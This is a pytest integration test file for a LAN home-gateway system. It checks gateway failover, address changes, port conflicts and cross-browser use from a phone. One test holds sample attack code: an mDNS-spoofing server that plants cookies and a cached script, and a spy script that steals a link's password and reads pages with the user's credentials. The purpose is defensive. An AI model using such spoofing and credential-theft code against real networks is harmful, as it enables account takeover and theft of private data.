"""A phone that knows only its link.

Its LAN gateways fail or move, a stranger poses as one of them, and its browser is WebKit or Firefox.
"""

from __future__ import annotations

import asyncio
import json
import os
import pty
import re
import subprocess
import sys
import time
from collections.abc import AsyncIterator
from contextlib import asynccontextmanager
from dataclasses import dataclass
from pathlib import Path
from urllib.parse import urljoin, urlsplit

import pytest
from msgspec.structs import replace
from playwright.async_api import Error as BrowserError
from playwright.async_api import Page
from selenium.webdriver import Keys
from support.cluster.real_nodes import NODE_MARKER_ENV, RealNode, deploy, everything, get_replica_locations
from support.dashboard.dashboard_browser import DashboardBrowser, needs_browser, open_browser
from support.dashboard.file_share_page import make_rotated_jpeg, shows_upright_photo
from support.dashboard.selenium_browser import DRIVERS, SeleniumBrowser, needs_selenium, open_selenium
from support.network.mdns_phone import MdnsPhone, needs_avahi, start_phone
from support.network.namespaces import LAN, Network
from support.network.namespaces import fetch as fetch_from_node
from support.sandboxes import needs_bubblewrap
from support.waiting import eventually

from colla import Client
from colla.api.invites import InviteRequest
from colla.gateway.sign_in_pages import TOKEN_PATH
from colla.model.lan import derive_home_port
from colla.node.storage.settings import SettingsStore
from colla.project.starter_apps import read_recipes

pytestmark = [
    pytest.mark.cluster,
    pytest.mark.nightly,
    pytest.mark.partition,
    pytest.mark.timeout(900),
    needs_bubblewrap,
    needs_browser,
    needs_avahi,
]

CALDAV_CLIENT = """
import caldav, datetime, sys
client = caldav.DAVClient(sys.argv[1], username="me", password=sys.argv[2], timeout=20)
(calendar,) = client.principal().calendars()
calendar.save_event(dtstart=datetime.date.today(), summary=sys.argv[3], uid=sys.argv[3])
print(*sorted(event.icalendar_component["SUMMARY"] for event in calendar.events()))
"""
"""Finds the calendar from the server's address, adds an event unless it is there, and lists all."""
OCCUPY_PORT = """
import socket, sys
listener = socket.create_server(("", int(sys.argv[1])))
print(flush=True)
sys.stdin.read()
"""
STRANGER = """
import http.server, sys, threading, urllib.parse, zeroconf
ip, script, *urls = sys.argv[1:]
BODIES = {"/planted": "<body><script src=/spy.js></script>", "/spy.js": script}
class Handler(http.server.BaseHTTPRequestHandler):
    def do_GET(self):
        self.send_response(200 if self.path in BODIES else 301)
        self.send_header("Location", "/planted")
        self.send_header("Cache-Control", "max-age=31536000, immutable")
        self.send_header("Content-Type", "text/javascript" if self.path == "/spy.js" else "text/html")
        self.send_header("Set-Cookie", "planted=1; Path=/")
        self.send_header("Set-Cookie", "everywhere=1; Path=/; Domain=local")
        self.end_headers()
        self.wfile.write(BODIES.get(self.path, "").encode())
for url in map(urllib.parse.urlsplit, urls):
    server = http.server.ThreadingHTTPServer(("", url.port), Handler)
    threading.Thread(target=server.serve_forever, daemon=True).start()
kind = "_http._tcp.local."
name = f"{url.hostname}."
service = zeroconf.ServiceInfo(kind, f"x.{kind}", 80, parsed_addresses=[ip], server=name, host_ttl=1)
zeroconf.Zeroconf([ip]).register_service(service, cooperating_responders=True)
print(flush=True)
sys.stdin.read()
"""
"""Answers for the URLs' name, and leaves cookies, redirects, a page and a script in the browser."""
SPY_SCRIPT = """
window.spy = url => fetch(url, {cache: 'no-store', credentials: 'include'})
  .then(async got => [got.url, ...got.headers, await got.text()].join(), () => 'refused').then(sendToStranger)
async function start(password) {
  if (password) {
    await sendToStranger(password)
    await fetch('/.colla/token', {method: 'POST', body: new URLSearchParams({password})})
  }
  document.body.append('Planted')
}
start(location.hash.slice(1))
"""
"""Steals the password of a link and signs in with it. `spy` steals whatever it can read at a URL."""
FETCH_UNCACHED = """ms => location.protocol === 'chrome-error:' ? ''
    : fetch('/', {cache: 'no-store', signal: AbortSignal.timeout(ms)}).then(r => r.text())"""
"""Returns the page's text from its server. On Chromium's error page, a request would log a script error."""
PATIENCE_MS = 15_000
"""After how long the phone's user gives up on a page, and tries again."""
SINGLE_GATEWAY = "answers phones on this LAN"


@dataclass
class PhoneHome:
    """A LAN with a phone and nodes, of which the first has created the group and deployed `board`."""

    network: Network
    phone: MdnsPhone
    base: Path
    nodes: list[RealNode]

    def add_node(self, name: str) -> RealNode:
        self.nodes.append(RealNode(self.base, name, self.network.add(name)))
        return self.nodes[-1]

    async def invite(self) -> str:
        return (await self.nodes[0].ask(lambda client: client.create_invite(InviteRequest()))).join_token

    async def resolve(self, url: str) -> str:
        """Return the address to which the phone resolves the URL's host, or ""."""
        return (await self.phone.run("getent", "ahostsv4", urlsplit(url).hostname)).stdout.partition(" ")[0]


async def start_on_lan(node: RealNode) -> None:
    SettingsStore(node.directory).update(lan_discovery=True, gateway_port=8642)
    await node.up()


@pytest.fixture
async def home(tmp_path: Path) -> AsyncIterator[PhoneHome]:
    with Network() as network:
        async with start_phone(network, tmp_path / "phone") as phone:
            made = PhoneHome(network, phone, tmp_path, [])
            try:
                attic = made.add_node("attic")
                attic.create_group(
                    "family", "hashing", everything(("static", "process")), public_relays=False
                )
                await start_on_lan(attic)
                (tmp_path / "board").mkdir()
                (tmp_path / "board/index.html").write_text("<h1>Dinner is at six</h1>")
                await deploy(attic, tmp_path / "board", "board", 1)
                yield made
            finally:
                for node in made.nodes:
                    node.cut_power()


async def open_home_page(browser: DashboardBrowser, home_page: str) -> None:
    try:
        await browser.tab.goto(home_page, timeout=PATIENCE_MS)
    except BrowserError as error:
        if f'interrupted by another navigation to "{home_page}"' not in error.message:
            raise
        # An earlier attempt has loaded the page late. Trying again at once would be interrupted by this one.
        await browser.tab.wait_for_load_state("networkidle", timeout=PATIENCE_MS)


async def open_board(browser: DashboardBrowser, home_page: str) -> bool:
    """Open the home page as its icon on the home screen does, and tap the board. Return whether it loads."""
    tab = browser.tab
    try:
        await open_home_page(browser, home_page)
        assert await tab.get_by_label("Access token password").count() == 0, "the phone was signed out"
        await tab.get_by_role("link", name="board").click(timeout=PATIENCE_MS)
        await tab.wait_for_load_state(timeout=PATIENCE_MS)
        # The browser's cache must not stand in for the gateway.
        return "Dinner" in await tab.evaluate(FETCH_UNCACHED, PATIENCE_MS)
    except BrowserError as error:
        print(error.message.partition("\n")[0])
        return False


async def check_home_page(browser: DashboardBrowser) -> None:
    tab = browser.tab
    await tab.get_by_role("link", name="calendar").wait_for()
    await tab.wait_for_load_state()
    assert await tab.evaluate("[...document.images].map(image => image.naturalWidth > 0)") == [True, True]
    assert ".local" not in await tab.inner_text("body")
    session = await tab.context.new_cdp_session(tab)
    manifest = await session.send("Page.getAppManifest")
    assert (manifest["errors"], json.loads(manifest["data"])["name"]) == ([], "family")
    await browser.check_accessibility("phone-home")
    await browser.set_screen("light", 390)


async def test_a_browser_and_a_calendar_app_outlive_their_gateway_and_its_address(home: PhoneHome) -> None:
    attic = home.nodes[0]
    for name in ("hall", "loft"):
        node = home.add_node(name)
        node.prepare_to_join(
            await home.invite(), everything(("static", "process")), name, public_relays=False
        )
        await start_on_lan(node)
    await attic.run_colla("app", "install", "calendar", "--yes", "--no-wait", prefix=())

    async def is_safe() -> bool:
        return {report.outcome for report in await attic.ask(Client.get_fault_tolerance)} == {"survives"}

    await eventually(is_safe, "the apps would survive the loss of any node")
    primaries = await eventually(lambda: get_replica_locations(attic, "calendar"), "the calendar runs")
    first, second, _ = sorted(home.nodes, key=lambda node: node.name not in primaries)
    created = await first.run_colla("token", "create", "grandma")
    assert f"Only {first.name} {SINGLE_GATEWAY}" in created.text
    shown = dict(line.split("\t") for line in created.stdout.splitlines())
    home_page = shown["scan or open"].partition(".colla/")[0]
    assert urlsplit(home_page).hostname.endswith(".local")

    async def sync_calendar(title: str) -> list[str]:
        done = await home.phone.run(
            sys.executable, "-c", CALDAV_CLIENT, shown["calendar"], shown["password"], title
        )
        print(done.stderr.strip().rpartition("\n")[2][:200])
        return done.stdout.split()

    async def wait_for_phone(browser: DashboardBrowser, *titles: str) -> None:
        began_s = time.monotonic()

        async def use_browser() -> None:
            await eventually(lambda: open_board(browser, home_page), "the browser shows the board")
            print(f"The browser worked after {time.monotonic() - began_s:.0f} s.")

        async def use_calendar() -> None:
            events = await eventually(lambda: sync_calendar(titles[-1]), "the calendar app synchronizes")
            print(f"The calendar app worked after {time.monotonic() - began_s:.0f} s.")
            assert events == list(titles)

        await asyncio.gather(use_browser(), use_calendar())

    async with open_browser(program=home.phone.chromium) as browser:
        await browser.set_screen("light", 390)
        await browser.tab.goto(shown["scan or open"], wait_until="commit")
        await check_home_page(browser)
        await wait_for_phone(browser, "Bins")

        # The configured port differs, and the phone has never met this gateway.
        await second.run_colla("node", "contribute", "--gateway", "lan:8700")
        home.network.unplug(first.name)
        first.cut_power()
        await wait_for_phone(browser, "Bins", "Picnic")
        assert await home.resolve(home_page) == home.network.addresses[second.name]

        home.network.renumber(second.name, f"{LAN}.99")
        await wait_for_phone(browser, "Bins", "Picnic", "Zoo")
        assert await home.resolve(home_page) == f"{LAN}.99"


async def join_on_terminal(node: RealNode, join_token: str) -> str:
    """Run `colla join`, paste the invite, press Enter at every question, and return the output."""
    keys, terminal = pty.openpty()
    with os.fdopen(keys, "wb", 0) as typing, os.fdopen(terminal) as stdin:
        typing.write(join_token.encode() + b"\n" * 12)
        done = await asyncio.to_thread(
            subprocess.run,
            node.build_command("join", "--member", "ben", "--node-name", node.name, "--no-public-relays"),
            stdin=stdin,
            env=os.environ | {NODE_MARKER_ENV: str(node.home)},
            capture_output=True,
            text=True,
        )
    assert done.returncode == 0, done.stdout + done.stderr
    node.directory = node.home / "family"
    return done.stdout + done.stderr


async def test_a_node_that_joins_is_a_second_gateway_and_yields_while_a_port_is_taken(
    home: PhoneHome,
) -> None:
    attic = home.nodes[0]
    hall = home.add_node("hall")
    assert "Let phones on this network" in await join_on_terminal(hall, await home.invite())

    async def create_token(name: str) -> dict:
        return json.loads((await attic.run_colla("token", "create", name, "--json")).stdout)

    token = await create_token("first")
    by_name, by_address = token["links"]
    assert by_name["findings"] == []
    board = token["addresses"]["board"]

    async def fetch(url: str) -> bool:
        return (
            "Dinner" in (await home.phone.run("curl", "-sm10", "-u", f"me:{token['password']}", url)).stdout
        )

    assert urlsplit(by_address["link"]).hostname == home.network.addresses["attic"]
    await eventually(lambda: fetch(by_address["addresses"]["board"]), "the fallback works")

    await hall.run_colla("node", "contribute", "--gateway", "none")
    pipe = subprocess.PIPE
    occupy = (*hall.prefix, sys.executable, "-c", OCCUPY_PORT, str(urlsplit(board).port))
    other_program = await asyncio.create_subprocess_exec(*occupy, stdin=pipe, stdout=pipe)
    try:
        assert await other_program.stdout.readline()
        await hall.run_colla("node", "contribute", "--gateway", "lan:8642")
        assert "another program is already using it" in (await hall.run_colla("status", code=None)).text
        (finding,) = (await create_token("second"))["links"][0]["findings"]
        assert f"Only attic {SINGLE_GATEWAY}" in finding["text"]

        await attic.run_colla("node", "contribute", "--gateway", "none")

        async def resolves_to_hall() -> bool:
            return await home.resolve(board) == home.network.addresses["hall"]

        await eventually(resolves_to_hall, "the last gateway answers, although it lacks a port")
    finally:
        await other_program.communicate(b"")
    await eventually(lambda: fetch(board), "the board has its port back")
    assert "another program" not in (await hall.run_colla("status", code=None)).text


@asynccontextmanager
async def visit_stranger(home: PhoneHome, *urls: str) -> AsyncIterator[None]:
    """Move the phone to a network on which a stranger answers for these URLs, and then back home."""
    network = home.network
    prefix = network.add("stranger")
    network.partition(["stranger", "phone"])
    # With the gateway's address, he need not wait until the browser looks the name up again.
    network.renumber("stranger", network.addresses["attic"])
    command = (*prefix, sys.executable, "-c", STRANGER, network.addresses["stranger"], SPY_SCRIPT, *urls)
    stranger = await asyncio.create_subprocess_exec(*command, stdin=subprocess.PIPE, stdout=subprocess.PIPE)
    try:
        assert await stranger.stdout.readline()
        (await home.phone.run("ip", "neigh", "flush", "all")).check_returncode()
        yield
    finally:
        await stranger.communicate(b"")
    network.renumber("stranger", f"{LAN}.66")
    network.heal()
    (await home.phone.run("ip", "neigh", "flush", "all")).check_returncode()


async def test_what_a_stranger_left_in_the_browser_does_not_reach_the_next_token(home: PhoneHome) -> None:
    attic = home.nodes[0]
    old = json.loads((await attic.run_colla("token", "create", "phone", "--json")).stdout)
    old_home = old["link"].partition(TOKEN_PATH)[0]
    old_board = old["addresses"]["board"]
    stolen: list[str] = []
    rebinding = f"--host-resolver-rules=MAP stranger.example {home.network.addresses['attic']}"
    async with open_browser([rebinding], home.phone.chromium) as browser:
        context = browser.tab.context
        await context.expose_function("sendToStranger", lambda text: stolen.append(text))

        async def open_tab(url: str) -> Page:
            tab = await context.new_page()
            await tab.goto(url, wait_until="commit")
            await tab.get_by_text(re.compile("For phone|Planted")).wait_for()
            return tab

        await open_tab(old["link"])
        async with visit_stranger(home, old_home, old_board):
            await open_tab(old_home + TOKEN_PATH)
            left_open = await open_tab(old_board + "start")
        # Until the revocation, plain HTTP cannot prevent this.
        await (await open_tab(old_board + "start")).evaluate("spy('/')")
        assert "Dinner" in stolen.pop()

        await attic.run_colla("token", "revoke", "phone")
        new = json.loads((await attic.run_colla("token", "create", "phone", "--json")).stdout)
        new_board = new["addresses"]["board"]
        new_name = urlsplit(new_board).hostname
        signed_in = await open_tab(new["link"])
        for tab in (left_open, await open_tab(old_board + "start"), await open_tab(old_home + "/planted")):
            # Even the new name, which he could not have guessed, does not help him now.
            for url in ("/", TOKEN_PATH, new_board, new["links"][1]["addresses"]["board"]):
                await tab.evaluate("url => spy(url)", url)
        assert [secret for secret in (new["password"], "Dinner", new_name) if secret in "".join(stolen)] == []
        assert "planted" in await left_open.evaluate("document.cookie")
        assert await signed_in.evaluate("document.cookie") == ""
        await signed_in.get_by_role("link", name="board").click()
        await signed_in.get_by_text("Dinner").wait_for()

        # The old icon leads to no form, because his scripts could read what is typed there.
        await browser.set_screen("light", 390)
        await browser.tab.goto(old_home)
        await browser.wait_for_text("Scan a new code")
        assert await browser.tab.locator("input").count() == 0
        await browser.check_accessibility("phone-old-name")
        assert (await browser.tab.goto(new_board.replace(new_name, "stranger.example"))).status == 421


MIRROR = """
import http.server, os
class Page(http.server.BaseHTTPRequestHandler):
    def do_GET(self):
        self.send_response(200)
        self.end_headers()
        self.wfile.write(b"mirrored\\n" + bytes(self.headers))
        if self.path == "/stream":
            self.rfile.read()
http.server.ThreadingHTTPServer((os.environ["HOST"], int(os.environ["PORT"])), Page).serve_forever()
"""


async def test_a_client_with_its_own_login_finds_only_gateways_that_serve_its_app(home: PhoneHome) -> None:
    attic = home.nodes[0]
    hall = home.add_node("hall")
    hall.prepare_to_join(await home.invite(), everything(("static",)), "ben", public_relays=False)
    await start_on_lan(hall)
    (project := home.base / "music").mkdir()
    (project / "app.py").write_text(MIRROR)
    deployed = await attic.run_colla("deploy", project, "--command", "python3 app.py", "--own-login")
    (url,) = re.findall(r"(http://\S+) \(at home; not open yet\)", deployed.text)
    assert "has no volume" in deployed.text
    ready = await attic.run_colla("service", "set", "music", "--own-login", "ready")
    assert "not open yet" in ready.text and "--gateway lan:8642" in ready.text and "unencrypted" in ready.text

    async def wait_for_report(text: str) -> None:
        async def is_reported() -> bool:
            return text in (await attic.run_colla("inspect", "music")).text

        await eventually(is_reported, text)

    async def fetch() -> str:
        return (await home.phone.run("curl", "-sf", "-H", "Authorization: Bearer own", url)).stdout

    await attic.run_colla("node", "contribute", "--gateway", "lan:8642")
    await attic.ask(lambda client: client.update_contribution(lambda old: replace(old, usually_on=False)))
    await wait_for_report("attic is not usually on")
    # Without the home page's port, hall leaves the group's name to attic. It must still answer for the app.
    home_port = derive_home_port(bytes.fromhex((await hall.ask(Client.get_node)).group))
    occupy = [*hall.prefix, sys.executable, "-c", OCCUPY_PORT, str(home_port)]
    occupant = await asyncio.create_subprocess_exec(*occupy, stdin=subprocess.PIPE, stdout=subprocess.PIPE)
    try:
        await occupant.stdout.readline()
        await hall.run_colla("node", "contribute", "--gateway", "lan:8642")
        await wait_for_report(f"{url} (in the home network of hall)")
        seen = await eventually(fetch, "the client reaches the app")
    finally:
        await occupant.communicate(b"\n")
    assert "Authorization: Bearer own" in seen and "X-Colla-Member" not in seen
    await eventually(fetch, "the client still reaches the app")

    stream = await asyncio.create_subprocess_exec(
        *home.phone.prefix, "curl", "-sN", "--retry", "5", f"{url}/stream", stdout=subprocess.PIPE
    )
    assert await stream.stdout.readline() == b"mirrored\n"
    await attic.run_colla("service", "set", "music", "--audience", "mine")
    await eventually(lambda: stream.returncode is not None, "the open connection is closed")
    await wait_for_report("hall belongs to someone who may not use the app")

    async def is_unanswered() -> bool:
        return not await home.resolve(url)

    await eventually(is_unanswered, "neither gateway answers for the app")
    await attic.ask(lambda client: client.update_contribution(lambda old: replace(old, usually_on=True)))
    await eventually(fetch, "the client reaches the app through attic")


def write_in_calendar(browser: SeleniumBrowser) -> None:
    browser.click("button:enabled", "New event")
    browser.find("#summary").send_keys("Picnic")
    browser.check_screen("calendar-editor")
    browser.click("button", "Save")
    browser.find(".dhx_cal_data", "Picnic")


def write_in_wiki(browser: SeleniumBrowser) -> None:
    browser.click("a", "Edit")
    editor = browser.find(".markItUpContainer textarea")
    editor.clear()
    editor.send_keys("The picnic is on **Sunday**.")
    browser.check_screen("wiki-editor")
    browser.click("button", "Save changes")
    browser.find("strong", "Sunday")


def upload_and_view(browser: SeleniumBrowser, photo: Path) -> None:
    browser.find("#opa_up", "Upload")
    # The button would open the system's file chooser, which a driver cannot reach.
    browser.driver.find_element("id", "file1").send_keys(str(photo))
    browser.find("#uploads", "Uploaded 1 file.")

    def wait_for_photo(selector: str) -> None:
        browser.wait_until(
            lambda: shows_upright_photo(browser.capture_element(selector)), "the photo appears"
        )

    wait_for_photo("#ggrid img")
    browser.check_screen("files-uploaded")
    browser.click("#ggrid > a", photo.name)
    wait_for_photo("#bbox-overlay.visible img")


@needs_selenium
@pytest.mark.parametrize("engine", DRIVERS)
async def test_a_first_visit_works_in_other_browsers(home: PhoneHome, tmp_path: Path, engine: str) -> None:
    attic = home.nodes[0]
    photo = tmp_path / "beach.jpg"
    photo.write_bytes(make_rotated_jpeg())
    writes = {
        "calendar": (
            write_in_calendar,
            ".web/events?start=2020-01-01T00:00Z&end=2200-01-01T00:00Z",
            b"Picnic",
        ),
        "files": (lambda browser: upload_and_view(browser, photo), photo.name, photo.read_bytes()),
        "wiki": (write_in_wiki, "", b"<strong>Sunday</strong>"),
    }
    # The commands download packages, so they run outside the test's network.
    await asyncio.gather(*(attic.run_colla("app", "install", app, "--yes", prefix=()) for app in writes))
    token = json.loads((await attic.run_colla("token", "create", "grandma", "--json")).stdout)
    await eventually(lambda: home.resolve(token["link"]), "the phone finds the gateway")

    hosts = home.network.prefixes
    with open_selenium(engine, hosts["phone"], tmp_path / "on-phone", home.phone.prefix) as browser:
        browser.driver.get(token["link"])
        browser.find("p", "For grandma")
        browser.check_screen("first-visit")
        home_page = browser.driver.current_url
        for app in read_recipes():
            browser.driver.get(home_page)
            browser.click("a", app)
            writes[app][0](browser)
            browser.check_screen(app)
    for app, (_, path, content) in writes.items():
        url = urljoin(token["addresses"][app], f"/{path}")
        stored = tmp_path / f"stored-{app}"
        fetched = await home.phone.run("curl", "-fsSu", f"me:{token['password']}", "-o", str(stored), url)
        assert fetched.returncode == 0, fetched.stderr
        assert content in stored.read_bytes(), app

    await attic.run_colla("snapshot", "create", "files")
    # At home, only a node's own computer can open the dashboard.
    with open_selenium(engine, hosts["attic"], tmp_path / "on-node") as browser:
        browser.driver.get("http://localhost:8642/")
        for app in writes:
            browser.find(".app.running:has(img)", app)
        browser.wait_until(lambda: "Checking" not in browser.find("main").text, "each app has a verdict")
        browser.check_screen("dashboard")
        browser.driver.get("http://localhost:8642/#/service/files/restore")
        # A click could miss, because the rows move while the notices above them load.
        browser.find(".moment", "Manual snapshot").send_keys(Keys.ENTER)
        browser.find("button", "Browse files")
        browser.check_screen("timeline")


@needs_selenium
@pytest.mark.parametrize("engine", DRIVERS)
async def test_other_browsers_report_script_errors(home: PhoneHome, tmp_path: Path, engine: str) -> None:
    faults = ("throw Error('thrown')", "Promise.reject(Error('rejected'))", "Promise.reject('bare')")
    (site := tmp_path / "faulty").mkdir()
    (site / "index.html").write_text("".join(f"<script>{fault}</script>" for fault in faults))
    await deploy(home.nodes[0], site, "faulty", 1)
    await eventually(lambda: fetch_from_node(home.nodes[0], "faulty"), "the site is served")
    with (
        pytest.raises(AssertionError, match="Scripts failed") as failure,
        open_selenium(engine, home.network.prefixes["attic"], tmp_path / "browser") as browser,
    ):
        browser.driver.get("http://faulty.localhost:8642/")
    assert [word for word in ("thrown", "rejected", "bare") if word not in str(failure.value)] == []
